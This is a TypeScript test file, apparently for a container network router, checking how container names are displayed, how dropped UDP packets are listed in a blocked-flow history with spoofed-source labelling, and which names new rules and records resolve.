test('a Compose container is displayed under the name that rules use, and never its ID', () => {
  const router = new Router();
  for (const name of ['3f2a3f2a3f2a.shop', 'app.shop', 'shop-app-1.shop']) {
    const isAutomatic = name !== 'shop-app-1.shop';
    const entry = { hostname: `${name}.${domain}`, type: 'A', data: DB, isAutomatic } as const;
    router.table.merge([
      { ...entry, origin: WORKER, containerId: CONTAINER, version: 0, tombstone: 0 },
    ]);
  }
  assert.equal(router.evaluator().displayName(DB), 'shop-app-1.shop');
  router.rules = [parseRule('app.shop', 'db.shop')];
  assert.equal(router.evaluator().displayName(DB), 'app.shop');
});

test("a packet that was dropped only because it overtook its source's name is not listed as denied", () => {
  const router = new Router();
  router.rules = [parseRule('app.shop', 'db.shop:53/udp')];
  router.publish(SELF, 'db.shop', DB, CONTAINER);
  const history = new BlockedFlowHistory(new DenialCounter());
  const drop = (port: number, prefix = ''): void => {
    const header = [0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0, 10, 32, 0, 6, 10, 32, 0, 5];
    const packet = Buffer.from([...header, 200, 0, 0, port, 0, 8, 0, 0]);
    history.handlePacket(packet, prefix, router.evaluator(), 0);
  };
  drop(53);
  drop(55);
  router.publish(WORKER, 'app.shop', OTHER, containerId(1));
  history.handleNames(router.evaluator(), 60_000);
  assert.equal(history.list(0).length, 2, 'the address may belong to another workload by then');
  history.handleNames(router.evaluator(), 300);
  // The kernel's log can also be read after the name has arrived.
  drop(53);
  drop(54);
  drop(53, SPOOFED_LOG_PREFIX);
  assert.deepEqual(
    history.list(0).map(({ text }) => text),
    [
      'spoofed source app.shop -> db.shop udp/53',
      'app.shop -> db.shop udp/54',
      `${OTHER} -> db.shop udp/55`,
    ],
  );
});

test('a new rule or record resolves only its own names', () => {
  const rules = new OwnedFact([parseRule('web', 'db')]);
  const { names: offline, table } = new Router();
  const names = createRuleNames({ rules: () => rules.value, facts: () => offline.facts });
  names.save();
  const lookUp = mock.method(table, 'lookUpWithHidden');
  const resolved = (): string[] => {
    lookUp.mock.resetCalls();
    void names.enforced;
    return lookUp.mock.calls.map(({ arguments: [name] }) => name);
  };
  rules.value = [...rules.value, parseRule('app', 'db:80')];
  assert.deepEqual(new Set(resolved()), new Set([`app.${domain}`]));
  const record = { type: 'A', data: DB, origin: ADMIN, containerId: CONTAINER } as const;
  table.merge([{ ...record, hostname: `web.${domain}`, version: 0, tombstone: 0 }]);
  assert.deepEqual(new Set(resolved()), new Set([`web.${domain}`]));
});
